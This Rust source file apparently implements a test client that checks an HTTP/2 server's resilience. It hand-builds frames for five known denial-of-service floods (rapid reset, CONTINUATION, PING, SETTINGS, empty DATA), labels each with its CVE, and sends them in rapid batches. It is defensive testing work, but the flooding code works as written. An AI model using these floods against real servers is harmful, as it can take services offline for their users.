//! A client for HTTP/2 denial-of-service tests, which sends hand-written frames (RFC 9113) as fast as the server accepts them.

use std::net::SocketAddr;
use std::time::Duration;

use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::TcpStream;
use tokio::net::tcp::OwnedReadHalf;

const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
/// The headers of `POST http://x/`, encoded with the static table of HPACK.
const HEAD: &[u8] = &[0x83, 0x86, 0x84, 0x41, 1, b'x'];

#[derive(Debug, Clone, Copy)]
pub(crate) enum Flood {
    /// Streams that are reset immediately after they are opened (CVE-2023-44487).
    RapidReset,
    /// Headers without an end (VU#421644).
    Continuation,
    /// Pings without reading the answers (CVE-2019-9512).
    Ping,
    /// Settings without reading the answers (CVE-2019-9515).
    Settings,
    /// Empty data frames (CVE-2019-9518).
    EmptyData,
}

fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = u32::try_from(payload.len()).unwrap().to_be_bytes();
    [&length[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
}

impl Flood {
    pub(crate) const ALL: [Self; 5] =
        [Self::RapidReset, Self::Continuation, Self::Ping, Self::Settings, Self::EmptyData];

    /// Returns whether the server must close the connection. Otherwise, it may also stop reading from it.
    pub(crate) fn must_be_closed(self) -> bool {
        matches!(self, Self::RapidReset | Self::Continuation | Self::EmptyData)
    }

    fn begin(self) -> Vec<u8> {
        match self {
            Self::Continuation => frame(1, 0, 1, HEAD),
            Self::EmptyData => frame(1, 4, 1, HEAD),
            Self::RapidReset | Self::Ping | Self::Settings => Vec::new(),
        }
    }

    fn nth(self, n: u32) -> Vec<u8> {
        match self {
            Self::RapidReset => [frame(1, 5, 2 * n + 1, HEAD), frame(3, 0, 2 * n + 1, &8_u32.to_be_bytes())].concat(),
            // A header with a name and a value of 100 bytes each, which is not indexed.
            Self::Continuation => {
                let mut header = vec![0x10, 100];
                header.extend([b'a'; 100]);
                header.push(100);
                header.extend([b'b'; 100]);
                frame(9, 0, 1, &header)
            }
            Self::Ping => frame(6, 0, 0, &[7; 8]),
            Self::Settings => frame(4, 0, 0, &[]),
            Self::EmptyData => frame(0, 0, 1, &[]),
        }
    }

    /// Floods a server. Returns whether the server has closed the connection.
    pub(crate) async fn run(self, server: SocketAddr) -> bool {
        let (answers, mut out) = TcpStream::connect(server).await.unwrap().into_split();
        out.write_all(&[PREFACE, &frame(4, 0, 0, &[]), &self.begin()].concat()).await.unwrap();
        let patience = Duration::from_secs(if self.must_be_closed() { 30 } else { 1 });
        let flood = async {
            for n in (0..).step_by(500) {
                let frames: Vec<u8> = (n..n + 500).flat_map(|n| self.nth(n)).collect();
                if out.write_all(&frames).await.is_err() {
                    return;
                }
            }
        };
        // A client that does not read answers must not make the server buffer them without limit.
        let ended = tokio::time::timeout(patience, async {
            match self.must_be_closed() {
                true => tokio::select! { () = flood => {}, () = end(answers) => {} },
                false => flood.await,
            }
        });
        ended.await.is_ok()
    }
}

async fn end(mut answers: OwnedReadHalf) {
    let mut buffer = vec![0; 1 << 16];
    while let Ok(1..) = answers.read(&mut buffer).await {}
}
